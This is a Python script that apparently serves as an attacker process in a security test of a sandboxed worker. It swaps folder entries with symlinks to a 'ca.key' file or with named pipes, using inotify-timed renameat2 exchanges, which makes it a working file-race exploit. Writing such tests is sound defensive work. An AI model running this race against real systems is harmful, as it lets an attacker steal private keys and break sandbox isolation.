"""Receives folders of {out} through a socket file, and swaps their entries for links and named pipes."""
import ctypes
import os
import select
import socket
import sys

AT_FDCWD, RENAME_EXCHANGE, IN_OPEN = -100, 2, 0x20
libc = ctypes.CDLL(None)
keys = sys.argv[1]
os.chdir(os.path.dirname(__file__))
server = socket.socket(socket.AF_UNIX)
server.bind("new.sock")
server.listen()
os.rename("new.sock", "peer.sock")


def swap(victim):
    return libc.renameat2(AT_FDCWD, b"trap", AT_FDCWD, os.fsencode(victim), RENAME_EXCHANGE) == 0


def lay_trap(trap, victim):
    try:
        if trap == "pipe":
            os.mkfifo("trap")
        else:
            os.symlink(keys if os.path.isdir(victim) else keys + "/ca.key", "trap")
    except PermissionError:  # Landlock denies this even with a descriptor of the folder
        return False
    return True


def attack(maker, trap, moment, victim):
    if trap == "truce" or not lay_trap(trap, victim):
        maker.send(b".")
        return
    # Swap once after the worker has opened a certain number of entries, or else all the time.
    opens = [None, 1, 2, 3][int(moment) % 4]
    with open(libc.inotify_init(), "rb", buffering=0) as events:
        for folder, _, _ in list(os.walk(".")):
            libc.inotify_add_watch(events.fileno(), os.fsencode(folder), IN_OPEN)
        maker.send(b".")
        maker.recv(1)  # until the program has exited
        if opens is None:
            while swap(victim) and not select.select([server], [], [], 0)[0]:
                pass
            return
        for _ in range(opens):
            if server in select.select([server, events], [], [])[0]:
                return
            events.read(1 << 16)
        swap(victim)


while True:
    maker, _ = server.accept()
    message, (folder,), _, _ = socket.recv_fds(maker, 1000, 1)
    os.chdir(folder)
    os.close(folder)
    with maker:
        attack(maker, *message.decode().split(" ", 2))
